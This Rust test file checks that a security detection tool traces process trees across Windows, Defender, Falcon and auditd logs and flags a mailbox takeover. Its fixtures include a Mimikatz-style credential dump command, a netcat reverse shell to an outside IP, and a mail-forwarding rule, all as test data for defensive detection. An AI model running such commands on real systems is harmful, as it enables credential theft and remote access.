//! Tests that each kind of log shows the causes of its events.

use crate::support::command::json;
use crate::support::logs::{DAY, START};
use crate::support::queries::items;
use domain::Timestamp;
use serde_json::{Value, json};
use std::fs;

/// A tree of processes, each with its ID, its parent's ID, its program and its arguments. Only the
/// last one matches a rule, and the second has nothing to do with the others.
type Tree = [(u32, u32, &'static str, &'static str); 4];

const WINDOWS_TREE: Tree = [
    (101, 100, r"C:\Tools\sync.exe", "--quiet"),
    (102, 100, r"C:\Windows\System32\notepad.exe", "minutes.txt"),
    (103, 101, r"C:\Windows\System32\ping.exe", "fs2"),
    (104, 101, r"C:\Tools\m.exe", "sekurlsa::logonpasswords"),
];

fn time(secs: i64) -> String {
    formatting::time(Timestamp::from_micros((START + secs) * 1_000_000))
}

/// Returns the most severe incident in a log.
fn detect(lines: impl IntoIterator<Item = impl ToString>) -> Value {
    let temp = tempfile::tempdir().unwrap();
    let log: String = lines.into_iter().map(|line| line.to_string() + "\n").collect();
    fs::write(temp.path().join("log"), log).unwrap();
    let arguments = ["detect", "log", "--no-state", "--output=json", "--year", "2026"];
    json(temp.path(), &arguments)["incidents"][0].take()
}

fn story<'a>(incident: &'a Value, key: &str) -> Vec<&'a str> {
    items(&incident["story"]).filter_map(|step| step[key].as_str()).collect()
}

/// Checks the story of [`WINDOWS_TREE`]. `record` gets the IDs, the programs and the command.
#[track_caller]
fn assert_follows_windows_tree(record: fn([u32; 2], [&str; 2], &str) -> Value) {
    let command =
        |&(_, _, program, arguments): &(_, _, &str, &str)| format!("{program} {arguments}");
    let incident = detect(WINDOWS_TREE.iter().map(|process @ &(id, parent_id, program, _)| {
        let parent = if parent_id == 100 { r"C:\Windows\explorer.exe" } else { WINDOWS_TREE[0].2 };
        record([id, parent_id], [program, parent], &command(process))
    }));

    let expected = [0, 2, 3].map(|index| command(&WINDOWS_TREE[index]));
    assert_eq!(story(&incident, "command"), expected, "{incident:#}");
}

#[test]
fn security_log_shows_a_process_tree() {
    assert_follows_windows_tree(|[id, parent_id], [program, parent], command| {
        json!({
            "EventTime": time(id.into()), "Hostname": "ws1", "Channel": "Security", "EventID": 4688,
            "NewProcessId": format!("{id:#x}"), "NewProcessName": program, "CommandLine": command,
            "ProcessId": format!("{parent_id:#x}"), "ParentProcessName": parent,
        })
    });
}

#[test]
fn defender_shows_a_process_tree() {
    assert_follows_windows_tree(|[id, parent_id], [program, parent], command| {
        json!({
            "Timestamp": time(id.into()), "DeviceId": "d1", "DeviceName": "ws1", "ReportId": id,
            "ActionType": "ProcessCreated", "ProcessId": id, "FolderPath": program,
            "ProcessCommandLine": command, "InitiatingProcessId": parent_id,
            "InitiatingProcessFolderPath": parent,
        })
    });
}

#[test]
fn falcon_shows_a_process_tree() {
    assert_follows_windows_tree(|[id, parent_id], [program, parent], command| {
        json!({
            "event_simpleName": "ProcessRollup2", "event_platform": "Win", "aid": "a1",
            "ComputerName": "ws1", "timestamp": format!("{}000", START + i64::from(id)),
            "TargetProcessId": id.to_string(), "ParentProcessId": parent_id.to_string(),
            "ImageFileName": program.replace("C:", r"\Device\HarddiskVolume2"),
            "ParentBaseFileName": parent.rsplit('\\').next(), "CommandLine": command,
        })
    });
}

#[test]
fn auditd_shows_a_process_tree() {
    let tree: Tree = [
        (101, 1, "/usr/bin/dash", "-s"),
        (102, 1, "/usr/bin/uptime", "-p"),
        (103, 101, "/usr/bin/ping", "fs2"),
        (104, 101, "/usr/bin/nc", "-e /bin/sh 45.9.0.7 4444"),
    ];
    let records = tree.map(|(id, parent_id, program, arguments)| {
        let head = format!("msg=audit({}.000:{id}):", START + i64::from(id));
        let words: Vec<&str> = [program].into_iter().chain(arguments.split(' ')).collect();
        let numbered =
            words.iter().enumerate().map(|(index, word)| format!(" a{index}=\"{word}\""));
        format!(
            "type=SYSCALL {head} arch=c000003e syscall=59 success=yes ppid={parent_id} pid={id} \
             uid=33 tty=(none) ses=4294967295 exe=\"{program}\"\n\
             type=EXECVE {head} argc={}{}",
            words.len(),
            numbered.collect::<String>(),
        )
    });

    let incident = detect(records);

    let expected =
        ["/usr/bin/dash -s", "/usr/bin/ping fs2", "/usr/bin/nc -e /bin/sh 45.9.0.7 4444"];
    assert_eq!(story(&incident, "command"), expected, "{incident:#}");
}

#[test]
fn takeover_of_a_mailbox_includes_the_new_second_factor() {
    let sign_in = |secs, address: &str| {
        json!({
            "createdDateTime": time(secs), "userPrincipalName": "ann@example.com",
            "ipAddress": address, "status": { "errorCode": 0 },
        })
    };
    let usual = (0..40).map(|number| sign_in(number * DAY / 4, "46.1.0.5"));
    let start = 10 * DAY;
    let stranger = "45.9.0.7";
    let takeover = [
        sign_in(start, stranger),
        json!({
            "activityDateTime": time(start + 60), "result": "success",
            "activityDisplayName": "User registered security info",
            "initiatedBy": {
                "user": { "userPrincipalName": "ann@example.com", "ipAddress": stranger },
            },
        }),
        json!({
            "CreationTime": time(start + 120), "Workload": "Exchange", "RecordType": 1,
            "Operation": "New-InboxRule", "UserId": "ann@example.com", "ClientIP": stranger,
            "ResultStatus": "True",
            "Parameters": [{ "Name": "ForwardTo", "Value": "x@example.net" }],
        }),
    ];

    let incident = detect(usual.chain(takeover));

    assert!(incident["severity_id"].as_u64() >= Some(4), "{incident:#}");
    let steps = story(&incident, "what").join("\n");
    for step in ["logon success", "User registered security info", "New-InboxRule"] {
        assert!(steps.contains(step), "{step} in {steps}");
    }
    assert!(!steps.contains("46.1.0.5"), "{steps}");
}
